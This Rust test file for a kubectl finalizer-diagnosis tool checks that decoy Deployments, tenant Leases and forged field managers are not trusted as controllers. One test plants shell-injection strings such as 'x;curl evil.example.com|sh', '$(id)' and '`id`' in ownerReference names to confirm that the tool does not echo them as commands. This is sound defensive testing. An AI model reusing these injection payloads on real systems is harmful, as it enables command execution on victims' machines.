//! The owner of a finalizer, and false claims of tenants about it.

use serde_json::{Value, json};
use testsupport::{Cluster, DEFAULT_TIMEOUT, Rule, Shape, wait_for};

use crate::{
    custom::{KIND, define, version},
    kit::{Ran, diagnosed, finalize, kubectl, kubectl_in},
    scene::{Scene, alone},
};

const RBAC: &str = "rbac.authorization.k8s.io/v1";

/// Creates a Deployment with a ServiceAccount of the same name, and waits until its pods are Ready.
fn deployment(cluster: &Cluster, namespace: &str, name: &str, replicas: u32) {
    cluster.create(
        json!({"apiVersion": "v1", "kind": "ServiceAccount", "metadata": {"name": name, "namespace": namespace}}),
    );
    let labels = json!({"app": name});
    cluster.create(
        json!({"apiVersion": "apps/v1", "kind": "Deployment", "metadata": {"name": name, "namespace": namespace},
        "spec": {"replicas": replicas, "selector": {"matchLabels": labels}, "template": {"metadata": {"labels": labels},
            "spec": {"serviceAccountName": name, "containers": [{"name": "c", "image": "i"}]}}}}),
    );
    wait_for("its pods", DEFAULT_TIMEOUT, || {
        let ready = cluster.get("apps/v1/Deployment", namespace, name)?["status"]["readyReplicas"].as_u64();
        (ready.unwrap_or(0) == u64::from(replicas)).then_some(())
    });
}

fn replicas(cluster: &Cluster, namespace: &str, name: &str) -> Value {
    cluster.get("apps/v1/Deployment", namespace, name).unwrap()["spec"]["replicas"].clone()
}

/// Allows the ServiceAccount with this name to change these resources.
fn allow(scene: &Scene, namespace: &str, account: &str, resources: &[&str]) {
    let name = format!("{namespace}-{account}");
    let group = format!("{}.example.com", scene.name);
    scene.cluster.create(
        json!({"apiVersion": RBAC, "kind": "ClusterRole", "metadata": {"name": name}, "rules": [
        {"apiGroups": [group], "resources": resources, "verbs": ["update", "patch"]}]}),
    );
    let subject = json!({"kind": "ServiceAccount", "namespace": namespace, "name": account});
    scene.cluster.create(json!({"apiVersion": RBAC, "kind": "ClusterRoleBinding", "metadata": {"name": name},
        "roleRef": {"apiGroup": "rbac.authorization.k8s.io", "kind": "ClusterRole", "name": name}, "subjects": [subject]}));
}

/// Creates an order with a finalizer as this field manager, and deletes it. Returns the arguments for finalize.
fn order(scene: &Scene, manager: &str) -> [String; 4] {
    let kind = format!("orders.{}.example.com", scene.name);
    let object = json!({"apiVersion": format!("{}.example.com/v1", scene.name), "kind": "Kindorders",
        "metadata": {"name": "o", "namespace": scene.name, "finalizers": ["example.com/cleanup"]}});
    let manager = format!("--field-manager={manager}");
    kubectl_in(scene.cluster, &["create", &manager, "-f", "-"], &object.to_string());
    kubectl(
        scene.cluster,
        &["delete", &kind, "o", "-n", &scene.name, "--wait=false"],
    );
    [kind, "o".into(), "-n".into(), scene.name.clone()]
}

fn asked(scene: &Scene, target: &[String; 4], args: &[&str]) -> Ran {
    let all: Vec<&str> = target.iter().map(String::as_str).chain(args.iter().copied()).collect();
    finalize(scene.cluster, &all)
}

/// Waits until the diagnosis reports this controller as alive.
fn until_alive(scene: &Scene, target: &[String; 4], who: &str) {
    wait_for(format!("{who} to be alive"), DEFAULT_TIMEOUT, || {
        let document = asked(scene, target, &["--dry-run=client", "-o", "json"])
            .expect(0)
            .json();
        let actor = &document["causes"][0]["actor"];
        (actor["who"].as_str()?.contains(who) && actor["life"] == "alive").then_some(())
    });
}

fn is_there(scene: &Scene) -> bool {
    let kind = format!("{}.example.com/v1/Kindorders", scene.name);
    scene.cluster.get(&kind, &scene.name, "o").is_some()
}

/// Of two Deployments with one name, the controller is the one whose ServiceAccount has the permission.
#[test]
fn r24_two_operators_of_one_name() {
    let scene = Scene::new("r24");
    let cluster = scene.cluster;
    let name = define(&scene, "orders", &[version("v1", true)]);
    let (first, second) = (cluster.namespace("r24-a"), cluster.namespace("r24-b"));
    deployment(cluster, first.name(), "r24-first-keeper", 1);
    deployment(cluster, second.name(), "r24-first-keeper", 0);
    allow(&scene, second.name(), "r24-first-keeper", &["orders/finalizers"]);
    let target = order(&scene, "r24-first-keeper");
    assert_run!(asked(&scene, &target, &["--dry-run=client"]).expect(0), @"
    --- stderr
    order.r24.example.com r24/o has been Terminating for TIME: 1 cause holds it
    * order.r24.example.com r24/o waits for r24-first-keeper to remove its finalizer example.com/cleanup
        r24-first-keeper: dead (its ServiceAccount can change orders/finalizers; deployment r24-b/r24-first-keeper is scaled to 0)
        hint: according to managedFields, r24-first-keeper added the finalizer TIME ago
        hint: deployment r24-a/r24-first-keeper (1 of 1 pods Ready) has this name, but its ServiceAccount cannot change orders.r24.example.com
        hint: deployment r24-b/r24-first-keeper (scaled to 0) has this name
        possible steps:
          repair      scale deployment r24-b/r24-first-keeper to 1
          strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip)
      hint: the next step is 'repair': re-run with --force-up-to=repair --namespace=r24 to allow it
    --- exit Some(0)
    ");
    asked(&scene, &target, &["--force-up-to=repair", "--timeout=3s"])
        .expect(5)
        .says("repair: ");
    assert_eq!(replicas(cluster, "r24-a", "r24-first-keeper"), 1);
    assert_eq!(replicas(cluster, "r24-b", "r24-first-keeper"), 1);
    // Now the controller is alive, so finalize does not remove its finalizer.
    until_alive(&scene, &target, "r24-first-keeper");
    assert_steps!(asked(&scene, &target, &["--force-up-to=strip", "--timeout=20s"]).expect(5), @"
    order.r24.example.com r24/o has been Terminating for TIME: 1 cause holds it
    * order.r24.example.com r24/o waits for r24-first-keeper to remove its finalizer example.com/cleanup
        r24-first-keeper: alive (its ServiceAccount can change orders/finalizers; 1 of 1 pods of deployment r24-b/r24-first-keeper are Ready)
        hint: according to managedFields, r24-first-keeper added the finalizer TIME ago
        hint: deployment r24-a/r24-first-keeper (1 of 1 pods Ready) has this name, but its ServiceAccount cannot change orders.r24.example.com
        hint: deployment r24-b/r24-first-keeper (1 of 1 pods Ready) has this name
        possible steps:
          strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip --even-if-alive)
    --- stderr
    error: order.r24.example.com r24/o still exists after TIME; nothing was changed
      hint: as a last resort, re-run with --force-up-to=strip --even-if-alive to remove the finalizer: its purpose is unknown
    --- exit Some(5)
    ");
    assert!(is_there(&scene));
    asked(&scene, &target, &["--force-up-to=strip", "--even-if-alive"]).expect(0);
    cluster.delete(KIND, "", &name);
}

/// A variant: no permission shows which one it is. finalize names both and starts neither.
#[test]
fn r24_two_candidates_and_nobody_knows_which() {
    let scene = Scene::new("r24-both");
    let cluster = scene.cluster;
    let name = define(&scene, "orders", &[version("v1", true)]);
    for namespace in ["r24-c", "r24-d"] {
        let namespace = cluster.namespace(namespace);
        deployment(cluster, namespace.name(), "r24-both-keeper", 0);
        allow(&scene, namespace.name(), "r24-both-keeper", &["orders"]);
    }
    let target = order(&scene, "somebody-else");
    assert_run!(asked(&scene, &target, &["--dry-run=client"]).expect(0), @"
    --- stderr
    order.r24-both.example.com r24-both/o has been Terminating for TIME: 1 cause holds it
    * order.r24-both.example.com r24-both/o waits for an unknown controller to remove its finalizer example.com/cleanup
        finalizer owner unknown (2 candidates)
        the ServiceAccounts of the candidates can change orders.r24-both.example.com
        candidate: deployment r24-c/r24-both-keeper (scaled to 0)
        candidate: deployment r24-d/r24-both-keeper (scaled to 0)
        hint: according to managedFields, somebody-else added the finalizer TIME ago
        hint: no workload or Lease is named somebody-else
        possible steps:
          by hand     if deployment/r24-both-keeper is its controller, start it: 'kubectl scale deployment/r24-both-keeper -n r24-c --replicas=1'
          by hand     if deployment/r24-both-keeper is its controller, start it: 'kubectl scale deployment/r24-both-keeper -n r24-d --replicas=1'
          strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip)
      hint: try the steps marked 'by hand' above first
      hint: as a last resort, re-run with --force-up-to=strip --namespace=r24-both: this can leave objects behind
    --- exit Some(0)
    ");
    asked(&scene, &target, &["--force-up-to=repair"]).expect(4);
    for namespace in ["r24-c", "r24-d"] {
        assert_eq!(replicas(cluster, namespace, "r24-both-keeper"), 0);
    }
    // The one with a Ready pod is alive.
    cluster.scale("apps/v1/Deployment", "r24-d", "r24-both-keeper", 1);
    until_alive(&scene, &target, "r24-both-keeper");
    assert_run!(asked(&scene, &target, &["--dry-run=client"]).expect(0), @"
    --- stderr
    order.r24-both.example.com r24-both/o has been Terminating for TIME: 1 cause holds it
    * order.r24-both.example.com r24-both/o waits for r24-both-keeper to remove its finalizer example.com/cleanup
        r24-both-keeper: alive (its ServiceAccount can change orders.r24-both.example.com; 1 of 1 pods of deployment r24-d/r24-both-keeper are Ready)
        hint: according to managedFields, somebody-else added the finalizer TIME ago
        hint: no workload or Lease is named somebody-else
        possible steps:
          strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip --even-if-alive)
      hint: as a last resort, re-run with --force-up-to=strip --even-if-alive to remove the finalizer: its purpose is unknown
    --- exit Some(0)
    ");
    asked(&scene, &target, &["--force-up-to=strip", "--even-if-alive"]).expect(0);
    cluster.delete(KIND, "", &name);
}

/// A variant: a known finalizer, and a Deployment with the name of its controller in another namespace.
#[test]
fn r24_a_known_controller_and_another_of_its_name() {
    let scene = Scene::new("r24-known");
    let cluster = scene.cluster;
    let (home, decoy) = (cluster.namespace("r24-home"), cluster.namespace("a-r24-decoy"));
    deployment(cluster, home.name(), "r24-keeper", 0);
    deployment(cluster, decoy.name(), "r24-keeper", 1);
    let folder = tempfile::tempdir().unwrap();
    let file = folder.path().join("own.yaml");
    let own = "- finalizers: [r24.example.com/x]\n  remover: the keeper\n  workloads: [r24-keeper]\n  namespaces: [r24-home]\n  \
               protects: that it is kept\n  stripped: it is lost\n  right: do it rightly\n  risk: data\n  \
               source: https://example.com\n  checked: true\n";
    std::fs::write(&file, own).unwrap();
    let knowledge = format!("--knowledge={}", file.display());
    scene.config_map("a", &["r24.example.com/x"]);
    kubectl(cluster, &["delete", "cm", "a", "-n", "r24-known", "--wait=false"]);
    let target = ["cm/a", "-n", "r24-known", &knowledge];
    assert_run!(finalize(cluster, &[&target[..], &["--dry-run=client"]].concat()).expect(0), @"
    --- stderr
    configmap r24-known/a has been Terminating for TIME: 1 cause holds it
    * configmap r24-known/a waits for the keeper to remove its finalizer r24.example.com/x
        the keeper: dead (deployment r24-home/r24-keeper is scaled to 0)
        its ServiceAccount r24-home/r24-keeper cannot update or patch configmaps in namespace r24-known
        hint: deployment a-r24-decoy/r24-keeper (1 of 1 pods Ready) has the name of the controller, but is in another namespace, and its ServiceAccount cannot change configmaps
        possible steps:
          by hand     grant that: 'kubectl create role kubectl-finalize-r24-keeper-configmaps --verb=get,list,watch,update,patch --resource=configmaps -n r24-known && kubectl create rolebinding kubectl-finalize-r24-keeper-configmaps --role=kubectl-finalize-r24-keeper-configmaps --serviceaccount=r24-home:r24-keeper -n r24-known'
          by hand     scale deployment r24-home/r24-keeper to 1, if it is the controller: only your --knowledge file names it: 'kubectl scale deployment/r24-keeper -n r24-home --replicas=1'
          strip       [loses data] remove this finalizer; it is lost (--force-up-to=strip)
      hint: try the steps marked 'by hand' above first
      hint: as a last resort, re-run with --force-up-to=strip --namespace=r24-known --knowledge=TMP/own.yaml: this loses data
    --- exit Some(0)
    ");
    // Only the other one exists. finalize does not start it, and does not conclude that the controller is dead.
    cluster.delete("apps/v1/Deployment", "r24-home", "r24-keeper");
    let ran = finalize(cluster, &[&target[..], &["--force-up-to=strip"]].concat());
    assert_steps!(ran.expect(4), @"
    configmap r24-known/a has been Terminating for TIME: 1 cause holds it
    * configmap r24-known/a waits for the keeper to remove its finalizer r24.example.com/x
        the keeper: may be alive (deployment a-r24-decoy/r24-keeper (1 of 1 pods Ready) has its name, which any user can choose)
        its ServiceAccount a-r24-decoy/r24-keeper cannot update or patch configmaps in namespace r24-known
        possible steps:
          by hand     if deployment a-r24-decoy/r24-keeper is the controller, grant that
          strip       [loses data] remove this finalizer; it is lost (--force-up-to=strip --even-if-alive)
    --- stderr
    error: configmap r24-known/a is still held; nothing was changed
      hint: try the steps marked 'by hand' above first
      hint: as a last resort, re-run with --force-up-to=strip --even-if-alive to remove the finalizer: it is lost
    --- exit Some(4)
    ");
    cluster.scale("apps/v1/Deployment", decoy.name(), "r24-keeper", 0);
    wait_for("its pod to be deleted", DEFAULT_TIMEOUT, || {
        let status = cluster.get("apps/v1/Deployment", decoy.name(), "r24-keeper")?["status"].clone();
        status["readyReplicas"].is_null().then_some(())
    });
    finalize(cluster, &[&target[..], &["--force-up-to=strip"]].concat())
        .expect(0)
        .says_nothing_of("repair:");
    assert_eq!(replicas(cluster, decoy.name(), "r24-keeper"), 0);
}

/// A tenant can create orders in their own namespace, and names the workload of another user as the owner.
#[test]
fn r41_a_tenant_names_the_workload_of_another() {
    let scene = Scene::new("r41");
    let cluster = scene.cluster;
    let name = define(&scene, "orders", &[version("v1", true)]);
    let victim = cluster.namespace("r41-victim");
    deployment(cluster, victim.name(), "break-glass", 0);
    allow(&scene, victim.name(), "break-glass", &["invoices"]);
    let tenant = cluster.user_kubeconfig(
        "r41-tenant",
        &[
            Rule::allow("create,delete,get,patch,update", "orders.r41.example.com").within("r41"),
            Rule::allow("patch,update", "orders.r41.example.com/finalizers").within("r41"),
            Rule::allow(
                "create,get",
                "roles.rbac.authorization.k8s.io,rolebindings.rbac.authorization.k8s.io",
            )
            .within("r41"),
        ],
    );
    let as_tenant = |args: &[&str], input: &Value| {
        let mut command = assert_cmd::Command::new(cluster.kubectl());
        let ran = command
            .env("KUBECONFIG", &tenant)
            .args(args)
            .write_stdin(input.to_string())
            .output()
            .unwrap();
        assert!(ran.status.success(), "{}", String::from_utf8_lossy(&ran.stderr));
    };
    let object = json!({"apiVersion": "r41.example.com/v1", "kind": "Kindorders", "metadata": {"name": "o",
        "namespace": "r41", "finalizers": ["example.com/cleanup"]}});
    wait_for("the rights", DEFAULT_TIMEOUT, || {
        let args = ["auth", "can-i", "create", "orders.r41.example.com", "-n", "r41"];
        let mut command = assert_cmd::Command::new(cluster.kubectl());
        command
            .env("KUBECONFIG", &tenant)
            .args(args)
            .output()
            .unwrap()
            .status
            .success()
            .then_some(())
    });
    as_tenant(&["create", "--field-manager=break-glass", "-f", "-"], &object);
    as_tenant(
        &["delete", "orders.r41.example.com", "o", "-n", "r41", "--wait=false"],
        &json!(null),
    );
    let target = ["orders.r41.example.com", "o", "-n", "r41"];
    let target = target.map(str::to_owned);
    assert_run!(asked(&scene, &target, &["--dry-run=client"]).expect(0), @"
    --- stderr
    order.r41.example.com r41/o has been Terminating for TIME: 1 cause holds it
    * order.r41.example.com r41/o waits for an unknown controller to remove its finalizer example.com/cleanup
        finalizer owner unknown
        hint: according to managedFields, break-glass added the finalizer TIME ago
        hint: deployment r41-victim/break-glass (scaled to 0) has this name, but its ServiceAccount cannot change orders.r41.example.com
        possible steps:
          strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip)
      hint: as a last resort, re-run with --force-up-to=strip --namespace=r41: this can leave objects behind
    --- exit Some(0)
    ");
    asked(&scene, &target, &["--force-up-to=repair"]).expect(4);
    assert_eq!(replicas(cluster, "r41-victim", "break-glass"), 0);
    // A variant: a tenant who can bind Roles in their own namespace gives the permission to the workload of another
    // user.
    let role = json!({"apiVersion": RBAC, "kind": "Role", "metadata": {"name": "own", "namespace": "r41"}, "rules": [
        {"apiGroups": ["r41.example.com"], "resources": ["orders", "orders/finalizers"], "verbs": ["update", "patch"]}]});
    let subject = json!({"kind": "ServiceAccount", "namespace": "r41-victim", "name": "break-glass"});
    let binding = json!({"apiVersion": RBAC, "kind": "RoleBinding", "metadata": {"name": "own", "namespace": "r41"},
        "roleRef": {"apiGroup": "rbac.authorization.k8s.io", "kind": "Role", "name": "own"}, "subjects": [subject]});
    as_tenant(&["create", "-f", "-"], &role);
    as_tenant(&["create", "-f", "-"], &binding);
    assert_run!(asked(&scene, &target, &["--dry-run=client"]).expect(0), @"
    --- stderr
    order.r41.example.com r41/o has been Terminating for TIME: 1 cause holds it
    * order.r41.example.com r41/o waits for an unknown controller to remove its finalizer example.com/cleanup
        finalizer owner unknown (1 candidate)
        its ServiceAccount can change orders/finalizers
        candidate: deployment r41-victim/break-glass (scaled to 0)
        hint: according to managedFields, break-glass added the finalizer TIME ago
        hint: deployment r41-victim/break-glass (scaled to 0) has this name
        possible steps:
          by hand     if deployment/break-glass is its controller, start it: 'kubectl scale deployment/break-glass -n r41-victim --replicas=1'
          strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip)
      hint: try the steps marked 'by hand' above first
      hint: as a last resort, re-run with --force-up-to=strip --namespace=r41: this can leave objects behind
    --- exit Some(0)
    ");
    asked(&scene, &target, &["--force-up-to=strip"])
        .expect(0)
        .says_nothing_of("repair:");
    assert_eq!(replicas(cluster, "r41-victim", "break-glass"), 0);
    cluster.delete(KIND, "", &name);
}

/// A decoy that is scaled to 0 does not make the real controller look dead. The Lease of a tenant has no effect.
#[test]
fn r41_decoys_of_a_living_controller() {
    let scene = Scene::new("r41-decoy");
    let cluster = scene.cluster;
    let name = define(&scene, "orders", &[version("v1", true)]);
    let (decoy, real) = (cluster.namespace("a-r41-decoy"), cluster.namespace("z-r41-real"));
    deployment(cluster, decoy.name(), "r41-keeper", 0);
    deployment(cluster, real.name(), "r41-keeper", 1);
    let target = order(&scene, "r41-keeper");
    assert_steps!(asked(&scene, &target, &["--force-up-to=strip"]).expect(4), @"
    order.r41-decoy.example.com r41-decoy/o has been Terminating for TIME: 1 cause holds it
    * order.r41-decoy.example.com r41-decoy/o waits for an unknown controller to remove its finalizer example.com/cleanup
        finalizer owner unknown: may be alive
        hint: according to managedFields, r41-keeper added the finalizer TIME ago
        hint: deployment a-r41-decoy/r41-keeper (scaled to 0) has this name, but its ServiceAccount cannot change orders.r41-decoy.example.com
        hint: deployment z-r41-real/r41-keeper (1 of 1 pods Ready) has this name, but its ServiceAccount cannot change orders.r41-decoy.example.com
        possible steps:
          strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip --even-if-alive)
    --- stderr
    error: order.r41-decoy.example.com r41-decoy/o is still held; nothing was changed
      hint: as a last resort, re-run with --force-up-to=strip --even-if-alive to remove the finalizer: its purpose is unknown
    --- exit Some(4)
    ");
    assert!(is_there(&scene));
    assert_eq!(replicas(cluster, decoy.name(), "r41-keeper"), 0);
    // Without the real controller nothing is alive, and the Lease of the tenant changes nothing.
    cluster.delete("apps/v1/Deployment", real.name(), "r41-keeper");
    let lease = |renewed: &str| {
        json!({"apiVersion": "coordination.k8s.io/v1", "kind": "Lease", "metadata": {"name": "r41-keeper", "namespace": "a-r41-decoy"},
            "spec": {"holderIdentity": "x", "leaseDurationSeconds": 15, "renewTime": renewed}})
    };
    cluster.create(lease("2024-01-01T00:00:00.000000Z"));
    assert_run!(asked(&scene, &target, &["--dry-run=client"]).expect(0), @"
    --- stderr
    order.r41-decoy.example.com r41-decoy/o has been Terminating for TIME: 1 cause holds it
    * order.r41-decoy.example.com r41-decoy/o waits for an unknown controller to remove its finalizer example.com/cleanup
        finalizer owner unknown
        hint: according to managedFields, r41-keeper added the finalizer TIME ago
        hint: deployment a-r41-decoy/r41-keeper (scaled to 0) has this name, but its ServiceAccount cannot change orders.r41-decoy.example.com
        hint: Lease a-r41-decoy/r41-keeper was last renewed TIME ago
        possible steps:
          strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip)
      hint: as a last resort, re-run with --force-up-to=strip --namespace=r41-decoy: this can leave objects behind
    --- exit Some(0)
    ");
    asked(&scene, &target, &["--force-up-to=strip"])
        .expect(0)
        .says_nothing_of("repair:");
    cluster.delete(KIND, "", &name);
}

/// The kind and name in an ownerReference are free text. finalize does not print them as a command or trust them as the
/// owner.
#[test]
fn r49_an_owner_with_a_command_in_its_name() {
    let cluster = alone();
    let ns = cluster.namespace("r49");
    wait_for("the account", DEFAULT_TIMEOUT, || {
        ns.get("v1/ServiceAccount", "default")
    });
    // The garbage collector would delete objects whose owner does not exist.
    cluster.controller_manager().kill();
    ns.statefulset("real", 1, &Shape::new());
    let real = ns.get("apps/v1/StatefulSet", "real").unwrap()["metadata"]["uid"]
        .as_str()
        .unwrap()
        .to_owned();
    let set = |name: &str, uid: &str| json!({"apiVersion": "apps/v1", "kind": "StatefulSet", "name": name, "uid": uid, "controller": true});
    let nowhere = "00000000-0000-0000-0000-000000000001";
    let named = [
        ("evil", set("x;curl evil.example.com|sh", nowhere)),
        (
            "kind",
            json!({"apiVersion": "apps/v1", "kind": "$(id)/x", "name": "`id`", "uid": nowhere, "controller": true}),
        ),
        ("stale", set("real", nowhere)),
        ("real", set("real", &real)),
    ];
    // No kubelet and no pod garbage collector can delete it.
    let missing = ["pod/pod-gone", "-n", "r49"];
    ns.create(
        json!({"apiVersion": "v1", "kind": "Pod", "metadata": {"name": "pod-gone"}, "spec": {"nodeName": "nowhere",
        "containers": [{"name": "c", "image": "i"}]}}),
    );
    kubectl(
        &cluster,
        &[
            "delete",
            "pod",
            "pod-gone",
            "-n",
            "r49",
            "--grace-period=1",
            "--wait=false",
        ],
    );
    let mut told = String::new();
    for (name, owner) in named {
        let claim = format!("claim-{name}");
        let meta = json!({"name": claim, "finalizers": ["kubernetes.io/pvc-protection"]});
        ns.create(json!({"apiVersion": "v1", "kind": "PersistentVolumeClaim", "metadata": meta, "spec": {
            "storageClassName": "none", "accessModes": ["ReadWriteOnce"], "resources": {"requests": {"storage": "1Gi"}}}}));
        let volumes = json!([{"name": "d", "persistentVolumeClaim": {"claimName": claim}}]);
        ns.create(
            json!({"apiVersion": "v1", "kind": "Pod", "metadata": {"name": format!("pod-{name}"),
            "ownerReferences": [owner]}, "spec": {"nodeName": "nowhere", "volumes": volumes,
                "containers": [{"name": "c", "image": "i"}]}}),
        );
        kubectl(&cluster, &["delete", "pvc", &claim, "-n", "r49", "--wait=false"]);
        let ran = finalize(&cluster, &[&format!("pvc/{claim}"), "-n", "r49", "--dry-run=client"]).expect(0);
        assert_eq!(ran.stderr.contains("kubectl scale"), name == "real", "{}", ran.text());
        told += &ran.text();
    }
    assert_text!(told, @r#"
    --- stderr
    persistentvolumeclaim r49/claim-evil has been Terminating for TIME: 1 cause holds it
    * pod r49/pod-evil uses persistentvolumeclaim r49/claim-evil
        its ownerReference names "StatefulSet" "x;curl evil.example.com|sh", but no object with that UID was found
        blocks the deletion of persistentvolumeclaim r49/claim-evil
        has to be fixed before 1 other cause
        possible steps:
          evict-user  evict pod r49/pod-evil; no controller re-creates it, so finalize saves it first
      after that: persistentvolumeclaim r49/claim-evil is in use by pod pod-evil
      hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
    --- exit Some(0)
    --- stderr
    persistentvolumeclaim r49/claim-kind has been Terminating for TIME: 1 cause holds it
    * pod r49/pod-kind uses persistentvolumeclaim r49/claim-kind
        its ownerReference names "$(id)/x" "`id`", but no object with that UID was found
        blocks the deletion of persistentvolumeclaim r49/claim-kind
        has to be fixed before 1 other cause
        possible steps:
          evict-user  evict pod r49/pod-kind; no controller re-creates it, so finalize saves it first
      after that: persistentvolumeclaim r49/claim-kind is in use by pod pod-kind
      hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
    --- exit Some(0)
    --- stderr
    persistentvolumeclaim r49/claim-stale has been Terminating for TIME: 1 cause holds it
    * pod r49/pod-stale uses persistentvolumeclaim r49/claim-stale
        its ownerReference names "StatefulSet" "real", but no object with that UID was found
        blocks the deletion of persistentvolumeclaim r49/claim-stale
        has to be fixed before 1 other cause
        possible steps:
          evict-user  evict pod r49/pod-stale; no controller re-creates it, so finalize saves it first
      after that: persistentvolumeclaim r49/claim-stale is in use by pod pod-stale
      hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
    --- exit Some(0)
    --- stderr
    persistentvolumeclaim r49/claim-real has been Terminating for TIME: 1 cause holds it
    * pod r49/pod-real uses persistentvolumeclaim r49/claim-real
        it belongs to statefulset real
        blocks the deletion of persistentvolumeclaim r49/claim-real
        has to be fixed before 1 other cause
        possible steps:
          evict-user  evict pod r49/pod-real; statefulset real creates a replacement, which cannot start without persistentvolumeclaim r49/claim-real; to prevent this: 'kubectl scale statefulset/real -n r49 --replicas=0'
      after that: persistentvolumeclaim r49/claim-real is in use by pod pod-real
      hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
    --- exit Some(0)
    "#);
    assert_run!(diagnosed(&cluster, &missing, "node-missing"), @"
    --- stderr
    pod r49/pod-gone has been Terminating for TIME: 1 cause holds it
    * node/nowhere does not exist, so no kubelet can confirm that its pods have stopped
        the pod garbage collector in kube-controller-manager: dead (Lease kube-system/kube-controller-manager was last renewed TIME ago)
        blocks the deletion of pod r49/pod-gone
        possible steps:
          by hand     check kube-controller-manager: its pod garbage collector force-deletes the pods of missing nodes
      hint: only the steps marked 'by hand' above help
    --- exit Some(0)
    ");
}
